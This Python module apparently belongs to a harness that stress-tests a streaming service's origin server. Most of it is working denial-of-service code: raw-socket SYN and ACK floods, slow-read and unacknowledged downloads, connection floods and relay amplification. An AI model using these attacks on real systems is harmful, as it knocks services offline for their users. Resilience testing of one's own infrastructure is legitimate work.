"""One address loads the origin's public ports, to break its cap, starve its stream or fill its memory."""

import asyncio
import os
import random
import socket
import struct
import time
from collections import Counter

import network

from . import attack, understood
from .browser import first_request, frames, open_websocket, stun_request
from .tracker import PEER_REQUEST, Caller

DOWNLOAD = b"GET /swarmcast.wasm HTTP/1.1\r\nHost: x\r\n\r\n"
SMALL_WINDOW = [(socket.SOL_SOCKET, socket.SO_RCVBUF, 1024)]
SYN, ACK = 0x02, 0x10
CLOSED_PORT = 81


class Load:
    """Many clients at once. `seen` counts what came back, and all stop when the attack ends."""

    def __init__(self, target):
        self.target, self.seen, self.tasks = target, Counter(), []
        self.loop = asyncio.new_event_loop()

    def start(self, client, count=1):
        self.tasks += [self.loop.create_task(client()) for _ in range(count)]

    def at_rate(self, per_second, action):
        async def pace():
            began = time.time()
            for number in range(int(per_second * self.target.time_left())):
                if (wait := began + number / per_second - time.time()) > 0.002 or number % 50 == 0:
                    await asyncio.sleep(max(0, wait))
                action()

        self.start(pace)

    def over_and_over(self, count, client):
        async def repeat():
            while self.target.time_left():
                await client()

        self.start(repeat, count)

    async def fetch(self, request, address=None, options=(), stall_until=0, again=None, source=None):
        with socket.socket() as tcp:
            tcp.setblocking(False)
            if source:
                tcp.bind((source, 0))
            for option in options:
                tcp.setsockopt(*option)
            try:
                await self.loop.sock_connect(tcp, address or self.target.origin)
                self.seen["connections"] += 1
                if not request:
                    return
                await self.loop.sock_sendall(tcp, request)
                if stall_until:
                    await asyncio.sleep(max(0, stall_until - time.time()))
                    tcp.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 1 << 20)
                    tcp.setsockopt(socket.IPPROTO_TCP, socket.TCP_WINDOW_CLAMP, 1 << 20)
                while data := await self.loop.sock_recv(tcp, 1 << 16):
                    self.seen["downloads"] += data.count(b"HTTP/1.1 200")
                    if again:
                        self.seen["WebSocket replies"] += not data.startswith(b"HTTP")
                        await self.loop.sock_sendall(tcp, again)
            except OSError:
                await asyncio.sleep(0.05)

    def udp(self, classify, udp=None):
        """A socket, by default a new one, whose arrivals are counted under the name that `classify` gives each."""
        if not udp:
            udp = socket.socket(type=socket.SOCK_DGRAM)
            udp.bind((self.target.source, 0))
        self.loop.add_reader(udp, lambda: self.seen.update([classify(udp.recv(1500))]))
        return udp

    def finish(self, *expected):
        """Runs until the end. Each of the `expected` must have been seen."""
        self.loop.run_until_complete(asyncio.sleep(self.target.time_left()))
        for task in self.tasks:
            task.cancel()
        self.loop.run_until_complete(asyncio.wait(self.tasks))
        for name in expected:
            understood(self.seen[name], f"it saw no {name}")
        return ", ".join(f"{count} {name}" for name, count in self.seen.items())


def drop_and_count(match):
    """Has our own firewall drop some arrivals. Returns a function that says how many."""
    network.run("nft", "-f", "-", script=f"""table ip attack {{
        chain input {{ type filter hook input priority 0; {match} counter drop; }}
    }}""")
    return lambda: int(network.run("nft", "list", "table", "ip", "attack").split("packets")[1].split()[0])


@attack()
def no_attack(target):
    "The control."
    understood(True, "")
    return "nothing was sent"


@attack()
def every_service(target):
    "Asks for the page, signalling, STUN and the tracker at once, each beyond what the cap could give."
    load, request = Load(target), first_request(target)
    tracker = load.udp(lambda _: "tracker replies")
    # A port that keeps asking is taken for a keepalive, so each is used only briefly.
    ports = [load.udp(lambda _: "STUN replies") for _ in range(64)]
    load.over_and_over(20, lambda: load.fetch(DOWNLOAD))
    load.over_and_over(20, lambda: load.fetch(open_websocket(), again=frames([request] * 20)))
    load.at_rate(6500, lambda: ports[int(target.time_left() * 2) % 64].sendto(stun_request(), target.origin))
    load.at_rate(5000, lambda: tracker.sendto(request, target.origin))
    return load.finish("downloads", "WebSocket replies", "STUN replies", "tracker replies")


@attack()
def relayed_signals(target):
    "Sends 13 Mbit/s of offers, for the origin to pass on to the attacker's own UDP port."
    load, caller, text = Load(target), Caller(target), b"\x40" + b"a" * 64
    udp = load.udp(lambda datagram: "relayed offers" if text in datagram else "tracker replies", caller.udp)
    address = b"\4" + socket.inet_aton(target.source) + struct.pack(">H", udp.getsockname()[1])
    offers = frames([b"\x0f\x02" + address + bytes(40) + text * 2 + (text + b"\0\1") * 4] * 32)
    # The origin relays only to addresses that have returned a cookie, and that it has answered lately.
    load.at_rate(2, lambda: udp.send(caller.request(PEER_REQUEST, b"\0")))
    turns = asyncio.Semaphore(0)
    load.at_rate(13e6 / 8 / len(offers), turns.release)

    async def keep_sending():
        try:
            _, writer = await asyncio.open_connection(*target.origin)
            writer.write(open_websocket())
            while await turns.acquire():
                writer.write(offers)
                await writer.drain()
        except OSError:
            await asyncio.sleep(0.05)

    load.over_and_over(16, keep_sending)
    return load.finish("relayed offers")


@attack()
def late_readers(target):
    "Rounds of 300 downloads that stop reading, for 3 s or for 12 s, and then all read at once."
    load, began = Load(target), time.time()

    async def rounds():
        for ends in (12, 15, 18, 21):
            load.start(lambda ends=ends: load.fetch(DOWNLOAD, options=SMALL_WINDOW, stall_until=began + ends), 300)
            await asyncio.sleep(began + ends - time.time())

    load.start(rounds)
    return load.finish("downloads")


@attack()
def unread_downloads(target):
    "400 new downloads a second, none of which is read until the end."
    load = Load(target)
    load.at_rate(400, lambda: load.start(lambda: load.fetch(DOWNLOAD, options=SMALL_WINDOW, stall_until=target.ends - 1)))
    return load.finish("downloads")


@attack()
def unacknowledged_downloads(target):
    "200 new downloads a second that never acknowledge data, so that the kernel resends it."
    load, dropped = Load(target), drop_and_count(f"tcp sport {target.origin[1]} ip length > 500")
    load.at_rate(200, lambda: load.start(lambda: load.fetch(DOWNLOAD)))
    evidence = load.finish()
    understood(dropped(), "no file was sent")
    return f"{evidence}, {dropped()} segments ignored"


@attack()
def small_segments(target):
    "20 downloads that announce an MSS of 88, so that headers outweigh the data."
    load = Load(target)
    load.over_and_over(20, lambda: load.fetch(DOWNLOAD, options=[(socket.IPPROTO_TCP, socket.TCP_MAXSEG, 88)]))
    return load.finish("downloads")


@attack()
def empty_connections(target):
    "3,000 connections a second that say nothing."
    load = Load(target)

    async def connect():
        try:
            await asyncio.wait_for(load.fetch(None), 0.5)
        except asyncio.TimeoutError:
            pass

    load.at_rate(3000, lambda: load.start(connect))
    return load.finish("connections")


@attack()
def dashboard_files(target):
    "Eight loops fetch the dashboard's script, which needs no token."
    load = Load(target)
    load.over_and_over(8, lambda: load.fetch(b"GET /plot.js HTTP/1.1\r\nHost: x\r\n\r\n", target.dashboard))
    return load.finish("downloads")


def flood_with_segments(target, flags, at_once=30, closed_port_share=0):
    """Sends 30,000 bare TCP segments a second, so many `at_once`. Answering them all would take most of the cap."""

    def segment(port):
        to = CLOSED_PORT if random.random() < closed_port_share else target.origin[1]
        header = struct.pack(">HH8sBBH", port, to, os.urandom(8), 5 << 4, flags, 1024)
        pseudo_header = socket.inet_aton(target.source) + socket.inet_aton(target.origin[0]) + b"\0\6\0\x14"
        checksum = -sum(struct.unpack(">14H", pseudo_header + header)) % 0xFFFF
        return header + struct.pack(">HH", checksum, 0)

    segments, began = [segment(port) for port in range(1024, 31_024)], time.time()
    answers = drop_and_count(f"tcp sport {{ {target.origin[1]}, {CLOSED_PORT} }}" if closed_port_share else f"tcp sport {target.origin[1]}")
    with socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_TCP) as raw:
        for number in range(int(len(segments) * target.time_left())):
            if number % at_once == 0:
                time.sleep(max(0, began + number / len(segments) - time.time()))
                if not target.time_left():
                    break
            raw.sendto(segments[number % len(segments)], (target.origin[0], 0))
    understood(answers(), "the kernel answered none")
    return f"{number} segments, {answers()} answers"


@attack()
def syn_flood(target):
    "SYNs that are never followed up. The kernel answers each by itself."
    return flood_with_segments(target, SYN)


@attack()
def ack_flood(target):
    "ACKs for no connection. The kernel answers each with a reset."
    return flood_with_segments(target, ACK)


@attack()
def syn_flood_at_two_ports(target):
    "The same SYNs, but 1,000 a second go to a closed port, whose resets the kernel counts with the origin's replies."
    return flood_with_segments(target, SYN, closed_port_share=1 / 30)


@attack(standby=True)
def pulsed_syn_flood(target):
    "The same SYNs, saved up for two seconds at a time, so that the flood is forgotten between pulses and heartbeats may be lost in them."
    return flood_with_segments(target, SYN, at_once=60_000)


@attack(standby=True)
def false_takeover(target):
    "Loads every service of an origin that has a standby, so that its heartbeats may find no room in the cap."
    return every_service(target)
